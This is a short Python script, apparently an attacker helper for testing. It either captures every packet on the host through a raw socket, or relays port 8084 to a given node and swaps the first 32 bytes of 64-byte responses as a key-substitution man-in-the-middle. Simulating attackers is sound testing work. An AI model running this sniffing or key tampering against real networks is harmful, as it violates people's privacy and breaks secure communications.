"""`eavesdropper.py` prints every packet of this host. `eavesdropper.py NODE` relays port 8084, and replaces the key."""

import os
import socket
import sys


def record() -> None:
    wire = socket.socket(socket.AF_PACKET, socket.SOCK_RAW, socket.htons(3))
    os.write(1, b"ready")
    while True:
        os.write(1, wire.recv(65536))


def relay(node: str) -> None:
    listener = socket.create_server(("", 8084))
    os.write(1, b"ready")
    while True:
        with listener.accept()[0] as client, socket.create_connection((node, 8084)) as server:
            # The request fits into one packet.
            server.sendall(client.recv(65536))
            head, body = server.makefile("rb").read().split(b"\r\n\r\n", 1)
            client.sendall(head + b"\r\n\r\n" + (os.urandom(32) + body[32:] if len(body) == 64 else body))


relay(sys.argv[1]) if sys.argv[1:] else record()
